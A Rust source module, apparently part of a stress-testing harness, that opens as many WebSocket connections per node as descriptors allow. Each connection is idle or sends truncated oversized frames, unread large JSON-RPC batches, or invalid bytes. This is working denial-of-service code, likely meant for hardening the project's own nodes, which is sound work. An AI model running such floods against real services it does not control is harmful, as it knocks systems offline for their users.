//! Abuse of WebSockets.

use std::sync::Arc;
use std::time::Duration;

use super::MEDIUM_KEY;
use crate::DESCRIPTORS_MAX;
use crate::wire::{Targets, head, repeat};

/// The length that a message announces of which only a part comes: the most that a node accepts.
const ANNOUNCED_BYTES: u64 = 4 << 20;

/// As many WebSockets as a node may have descriptors, each with another kind of abuse: nothing at all, a large message
/// that never comes whole, a message whose replies are much larger and are not read, and bytes that are not a frame.
pub(super) async fn websockets(targets: Arc<Targets>) {
    let protocol = "connection: upgrade\r\nupgrade: websocket\r\nsec-websocket-version: 13\r\n\
                    sec-websocket-key: dGhlIHNhbXBsZSBub25jZQ==";
    let opening = Arc::new(head("/", protocol).replacen("POST", "GET", 1));
    let gets: Vec<_> = (0..1_000)
        .map(|id| format!(r#"{{"jsonrpc":"2.0","id":{id},"method":"get","params":{{"key":"{MEDIUM_KEY}"}}}}"#))
        .collect();
    let gets = format!("[{}]", gets.join(","));
    let messages = Arc::new([
        Vec::new(),
        message(ANNOUNCED_BYTES, &vec![b' '; 1 << 20]),
        message(gets.len() as u64, gets.as_bytes()),
        vec![0xff; 1_000],
    ]);
    let connections = targets.nodes.len() as u64 * DESCRIPTORS_MAX as u64;
    repeat(connections, Duration::from_secs(1), move |number| {
        let targets = Arc::clone(&targets);
        let opening = Arc::clone(&opening);
        let messages = Arc::clone(&messages);
        async move {
            let Ok(mut connection) = targets.connect_unread(targets.node(number).1).await else { return };
            if connection.send(opening.as_bytes()).await.is_err() {
                return;
            }
            connection.first_byte().await;
            // The first kind is the most frequent one, because it costs the attacker least.
            let kind = usize::try_from(number / 3 % 8).expect("a remainder fits");
            let message = messages.get(kind).unwrap_or(&messages[0]);
            if connection.send(message).await.is_ok() {
                tokio::time::sleep(Duration::from_secs(3)).await;
            }
        }
    })
    .await;
}

/// A text message that is masked with zeros, or the beginning of one (RFC 6455, section 5.2).
fn message(length: u64, text: &[u8]) -> Vec<u8> {
    let mut frame = vec![0x81, 0xff];
    frame.extend_from_slice(&length.to_be_bytes());
    frame.extend_from_slice(&[0; 4]);
    frame.extend_from_slice(text);
    frame
}
